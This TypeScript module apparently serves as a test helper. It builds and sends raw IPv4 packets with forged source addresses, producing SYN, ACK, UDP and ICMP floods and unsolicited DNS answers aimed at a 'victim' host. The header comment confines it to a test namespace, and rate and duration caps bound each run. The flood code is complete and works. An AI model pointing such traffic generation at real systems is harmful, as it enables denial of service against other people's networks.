/**
 * Sends packets with forged source addresses in 198.18.0.0/15, which is reserved for benchmarks and assigned to nobody. Use it
 * only in a test's own network namespace. Duration and packet count are bounded.
 */
import { setTimeout as pause } from 'node:timers/promises';
import koffi from 'koffi';

export type Forgery = {
  readonly kind: 'syn' | 'ack' | 'answers' | 'datagrams' | 'pings';
  readonly port: number;
  readonly perS: number;
};

const AF_INET = 2;
const SOCK_RAW = 3;
const IPPROTO_RAW = 255;
const PACKETS_MAX = 50_000;
const LASTS_MS_MAX = 10_000;
const TCP = 6;
const UDP = 17;
const ICMP = 1;
const SYN = 0x02;
const ACK = 0x10;

const checksum = (...parts: readonly Buffer[]): number => {
  const bytes = Buffer.concat(parts);
  let sum = 0;
  for (let k = 0; k < bytes.length; k += 2) sum += (bytes[k]! << 8) | (bytes[k + 1] ?? 0);
  while (sum > 0xffff) sum = (sum & 0xffff) + (sum >>> 16);
  return ~sum & 0xffff;
};

const addressOf = (text: string): Buffer => Buffer.from(text.split('.').map(Number));

/** A seeded random number generator, so that each run sends the same packets. */
const numbers = (seed: number) => {
  let state = seed;
  return (below: number): number => {
    state = (Math.imul(state, 1_103_515_245) + 12_345) >>> 0;
    return (state >>> 8) % below;
  };
};

const segment = (
  source: Buffer,
  target: Buffer,
  port: number,
  flags: number,
  any: (n: number) => number,
) => {
  const bytes = Buffer.alloc(20);
  bytes.writeUInt16BE(1024 + any(60_000), 0);
  bytes.writeUInt16BE(port, 2);
  bytes.writeUInt32BE(any(2 ** 24), 4);
  bytes.writeUInt16BE(0x5000 | flags, 12); // five words of header
  bytes.writeUInt16BE(64_240, 14);
  const pseudo = Buffer.from([0, TCP, 0, bytes.length]);
  bytes.writeUInt16BE(checksum(source, target, pseudo, bytes), 16);
  return bytes;
};

const datagram = (from: number, to: number, length: number): Buffer => {
  const bytes = Buffer.alloc(8 + length);
  bytes.writeUInt16BE(from, 0);
  bytes.writeUInt16BE(to, 2);
  bytes.writeUInt16BE(bytes.length, 4);
  return bytes;
};

const echo = (): Buffer => {
  const bytes = Buffer.alloc(64);
  bytes[0] = 8;
  bytes.writeUInt16BE(checksum(bytes), 2);
  return bytes;
};

const packetOf = ({ kind, port }: Forgery, target: Buffer, any: (n: number) => number): Buffer => {
  const source = Buffer.from([198, 18 + any(2), any(256), 1 + any(254)]);
  const [protocol, payload] = {
    syn: () => [TCP, segment(source, target, port, SYN, any)] as const,
    ack: () => [TCP, segment(source, target, port, ACK, any)] as const,
    // Answers of name servers that the victim never asked.
    answers: () => [UDP, datagram(53, 1024 + any(60_000), 500)] as const,
    datagrams: () => [UDP, datagram(1024 + any(60_000), port, 100)] as const,
    pings: () => [ICMP, echo()] as const,
  }[kind]();
  const header = Buffer.alloc(20);
  header[0] = 0x45;
  header.writeUInt16BE(header.length + payload.length, 2);
  header[8] = 60;
  header[9] = protocol;
  source.copy(header, 12);
  target.copy(header, 16);
  return Buffer.concat([header, payload]);
};

/** Resolves with the number of packets that were sent. */
export const forge = async (forgery: Forgery, to: string, ms: number): Promise<number> => {
  const libc = koffi.load('libc.so.6');
  const open = libc.func('int socket(int, int, int)');
  const send = libc.func('long sendto(int, const void *, size_t, int, const void *, uint32_t)');
  const close = libc.func('int close(int)');
  const handle = open(AF_INET, SOCK_RAW, IPPROTO_RAW) as number;
  if (handle < 0) throw new Error('raw sockets need root');
  const target = addressOf(to);
  const whom = Buffer.alloc(16);
  whom.writeUInt16LE(AF_INET, 0);
  target.copy(whom, 4);
  const any = numbers(7);
  const beganMs = performance.now();
  const lastsMs = Math.min(ms, LASTS_MS_MAX);
  let sent = 0;
  for (let atMs = 0; atMs < lastsMs && sent < PACKETS_MAX; atMs = performance.now() - beganMs) {
    // Limit the burst when catching up after a delay on a busy machine.
    const due = Math.min(100, Math.floor((atMs * forgery.perS) / 1000) - sent);
    for (let k = 0; k < due; k++) {
      const packet = packetOf(forgery, target, any);
      send(handle, packet, packet.length, 0, whom, whom.length);
    }
    sent += Math.max(0, due);
    await pause(2);
  }
  close(handle);
  return sent;
};
